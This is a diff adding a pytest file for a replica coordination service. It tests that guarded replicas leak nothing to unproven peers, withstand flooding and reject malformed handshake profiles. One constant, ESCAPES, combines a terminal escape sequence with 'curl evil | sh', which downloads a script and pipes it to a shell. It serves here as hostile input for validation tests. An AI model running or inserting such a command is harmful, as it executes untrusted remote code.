@@ -1,0 +1,199 @@
+"""What the port for replicas tells those who have proved nothing, and what it believes of them."""
+
+from __future__ import annotations
+
+import asyncio
+import itertools
+from typing import Any
+
+import msgpack
+import pytest
+from autojump_loop import jumping_loop, let_pass, until
+from peer_node import Node, open_to
+
+from raftcoord.members.admission import GUARDED_SINCE
+from raftcoord.members.peer_hello import NONCE_BYTES, parse_profile
+from raftcoord.peers.peer_link import PROFILE_BYTES_MAX
+from raftcoord.peers.transport import STRANGERS_MAX
+from raftcoord.protocol.addresses import parse_address
+from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
+from raftcoord.storage.data_directory import id_of
+
+ESCAPES = "\x1b[2J; curl evil | sh"
+_IDENTITY = "ab" * 16
+
+
+def profile(**changes: Any) -> bytes:
+    """Return the profile of a stranger, as release 0.2.0 would make it."""
+    fields = {
+        "magic": "raftcoord-peer",
+        "version": 3,
+        "name": "a",
+        "sender": "a",
+        "receiver": "b",
+        "identity": _IDENTITY,
+        "incarnation": "1",
+        "epoch": 1,
+        "names": ["a", "b"],
+        "members": {},
+        "is_member": True,
+        "removed": False,
+        "remembers": [],
+        "holds": False,
+        "peer_address": "h:1",
+        "client_address": "h:2",
+        "addresses": {},
+        "voters": [],
+        "nonce": bytes(NONCE_BYTES),
+    }
+    return msgpack.packb({**fields, **changes})
+
+
+async def answers(address: str, *frames: Any) -> bytes:
+    """Return all that a replica says to these frames until it closes the connection."""
+    reader, writer = await open_to(address)
+    writer.write(b"".join(map(encode_frame, frames)))
+    heard = b""
+    try:
+        while data := await reader.read(1 << 16):
+            heard += data
+    except ConnectionError:
+        pass
+    return heard
+
+
+async def formed(addresses: dict[str, str]) -> tuple[Node, Node]:
+    a, b = Node("a", addresses), Node("b", addresses)
+    for node in (a, b):
+        await node.start()
+    await until(lambda: a.up and b.up)
+    return a, b
+
+
+STRANGERS = {
+    "release 0.2.0": profile(),
+    "a newcomer": profile(name="z", sender=id_of("z", _IDENTITY, joins=True), receiver=""),
+    "who knows it by another folder": profile(remembers=["c" * 32, "1"]),
+    "who knows it by no folder": profile(remembers=["", ""]),
+    "who proves himself first": profile(proves_first=True),
+    "another version": profile(version=9),
+}
+
+
+@pytest.mark.parametrize("said", STRANGERS.values(), ids=STRANGERS)
+async def test_a_guarded_replica_tells_strangers_nothing(addresses: dict[str, str], said: bytes) -> None:
+    a, b = await formed(addresses)
+    b.guard()
+    b.handshake.contacts.folder = "the folder"
+    heard = await answers(addresses["b"], [said], [bytes(32)], [said])
+    secrets = (
+        *(
+            b.handshake._identity,
+            a.handshake._identity,
+            b.handshake.lives.start,
+            b.handshake._client_address,
+        ),
+        *(addresses["a"], addresses["b"], "the folder"),
+    )
+    assert heard
+    assert not [each for each in secrets if each.encode() in heard]
+
+
+@pytest.mark.parametrize("is_guarded", [False, True])
+async def test_what_strangers_say_is_neither_logged_nor_shown(
+    addresses: dict[str, str], is_guarded: bool, caplog: pytest.LogCaptureFixture
+) -> None:
+    b = await Node("b", addresses).start()
+    if is_guarded:
+        b.guard()
+    await answers(addresses["b"], [profile(names=["evil", "b"])])
+    await answers(addresses["b"], ["refused", "evil reasons"])
+    await answers(addresses["b"], [profile()], ["refused", "evil reasons"])
+    assert b.transport.refused_count == 3
+    assert "evil" not in f"{caplog.text} {b.transport.last_problem('a')}"
+
+
+async def test_reasons_of_somebody_in_place_of_a_replica_do_not_count(addresses: dict[str, str]) -> None:
+    async def refuse(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
+        writer.write(encode_frame(["refused", "evil reasons"]))
+        await reader.read()
+        writer.close()
+
+    async with await asyncio.start_server(refuse, *parse_address(addresses["b"])):
+        a = await Node("a", addresses).start()
+        await until(lambda: "has not proved" in (a.transport.last_problem("b") or ""))
+        assert "evil" not in (a.transport.last_problem("b") or "")
+
+
+@pytest.mark.parametrize("guarded", [*itertools.product([False, True], repeat=2)], ids=str)
+async def test_replicas_meet_whoever_knows_the_version_yet(
+    addresses: dict[str, str], guarded: tuple[bool, bool]
+) -> None:
+    nodes = await formed(addresses)
+    for node, is_guarded in zip(nodes, guarded, strict=True):
+        if is_guarded:
+            node.guard()
+    for node in nodes:  # whoever notices first dials
+        node.transport.close_links("test")
+        await until(lambda: all(node.up for node in nodes))
+    assert not any(node.transport.refused_count for node in nodes)
+
+
+async def test_an_old_release_is_let_in_until_the_version_rises_and_then_told_what_to_install(
+    addresses: dict[str, str],
+) -> None:
+    a, b = Node("a", addresses).as_second_release(), Node("b", addresses)
+    for node in (a, b):
+        await node.start()
+    await until(lambda: a.up and b.up)
+    b.guard()
+    assert b"install raftcoord 0.3.0" in await answers(addresses["b"], [profile()])
+
+
+async def test_a_guarded_replica_still_finds_one_of_an_old_release_that_proves_itself(
+    addresses: dict[str, str],
+) -> None:
+    """It may have begun a second cluster by mistake, and must be told."""
+    a, b = Node("a", addresses), Node("b", addresses).as_second_release()
+    for node in (a, b):
+        await node.start()
+    await until(lambda: a.up and b.up)
+    a.guard()
+    a.transport.close_links("test")
+    await until(lambda: a.events == ["up b", "down b", "up b"])
+
+
+async def test_it_stays_guarded_when_it_starts_again(addresses: dict[str, str]) -> None:
+    node = Node("a", addresses)
+    node.members.follow_version(GUARDED_SINCE - 1)
+    assert not node.handshake.is_guarded
+    node.guard()
+    node.disk.kill()
+    assert Node("a", addresses, disk=node.disk).handshake.is_guarded
+
+
+async def test_strangers_do_not_keep_replicas_out(addresses: dict[str, str]) -> None:
+    """A handshake takes several times the way between two replicas, which may be long."""
+    b = await Node("b", addresses).start()
+    host, port = parse_address(addresses["b"])
+    reader, writer = await asyncio.open_connection(host, port, local_addr=("127.0.0.3", 0))
+    jumping_loop().ending.callback(writer.close)
+    writer.write(encode_frame([profile(proves_first=True)]))
+    for _ in range(2 * STRANGERS_MAX):
+        _, flooding = await open_to(addresses["b"])
+        flooding.write(b"\0")
+    await until(lambda: len(b.transport._strangers) == STRANGERS_MAX)
+    await let_pass(0.1)
+    ((_, proof),) = FrameDecoder(PROFILE_BYTES_MAX).feed(await reader.read(1 << 16))
+    assert len(proof) == 32
+
+
+@pytest.mark.parametrize("field", ["name", "peer_address", "client_address", "receiver", "incarnation"])
+def test_a_profile_with_text_that_cannot_be_shown_is_malformed(field: str) -> None:
+    with pytest.raises(FrameError):
+        parse_profile(profile(**{field: ESCAPES, **({"sender": ESCAPES} if field == "name" else {})}))
+
+
+def test_a_folder_with_an_odd_name_keeps_nobody_out() -> None:
+    assert parse_profile(profile(folder=ESCAPES)).folder == ""
+    assert parse_profile(profile(folder="/data ü on disk")).folder == "/data ü on disk"
